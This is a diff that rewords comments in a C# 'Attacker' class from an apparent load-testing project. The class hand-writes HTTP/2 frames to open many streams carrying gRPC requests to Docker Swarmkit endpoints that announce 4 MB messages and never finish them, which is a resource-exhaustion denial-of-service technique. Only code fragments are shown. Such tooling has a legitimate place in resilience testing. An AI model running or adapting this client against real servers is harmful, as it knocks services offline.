@@ -8,7 +8,7 @@ using System.Text;
 
 namespace Load.AnonymousLoad;
 
-/// <summary>One client. It writes HTTP/2 frames itself, because a normal client cannot send unfinished requests.</summary>
+/// <summary>A malicious client. It writes raw HTTP/2 frames, because a regular client cannot send incomplete requests.</summary>
 internal static class Attacker
 {
     private const int StreamsPerConnection = 250;
@@ -20,7 +20,7 @@ internal static class Attacker
     private const int HeadersFrame = 1;
     private const int EndHeaders = 4;
 
-    // The size in the prefix is 4 MB, but most of the message never follows.
+    // The length prefix announces 4 MB, but most of the message never arrives.
     private static readonly byte[] MessageStart = [0, 0, 0x3D, 0x09, 0, .. new byte[FrameBytes - 5]];
     private static readonly TimeSpan RetryDelay = TimeSpan.FromMilliseconds(100);
 
@@ -73,14 +73,16 @@ internal static class Attacker
                             or InvalidOperationException
                 )
             {
-                // The server rejected or closed the connection. Connect again.
+                // The server rejected or closed the connection, so reconnect.
             }
 
             await Task.Delay(RetryDelay, end).ContinueWith(static _ => { }, TaskScheduler.Default);
         }
     }
 
-    /// <summary>Reads the responses until the connection ends. Counts how many frames of data the server allows to send.</summary>
+    /// <summary>
+    /// Reads responses until the connection closes, tracking how many DATA frames the server's flow control window allows.
+    /// </summary>
     private static async Task ReceiveAsync(SslStream tls, SemaphoreSlim frames, CancellationToken end)
     {
         byte[] head = new byte[9];
@@ -104,7 +106,7 @@ internal static class Attacker
 
     private static async Task SendAsync(SslStream tls, Attack attack, Counts counts, SemaphoreSlim frames, CancellationToken end)
     {
-        // The preface and empty settings.
+        // The connection preface and an empty SETTINGS frame.
         await tls.WriteAsync("PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n\0\0\0\x4\0\0\0\0\0"u8.ToArray(), end);
         string path =
             attack == Attack.Large ? "/docker.swarmkit.v1.Control/CreateService" : "/docker.swarmkit.v1.NodeCA/IssueNodeCertificate";
@@ -148,7 +150,7 @@ internal static class Attacker
         return frame;
     }
 
-    // HPACK, without compression: POST and http are fields of the static table, the others are literals without indexing.
+    // Uncompressed HPACK: POST and http come from the static table, and the other fields are literals without indexing.
     private static byte[] Headers(string path) =>
         [
             0x83,
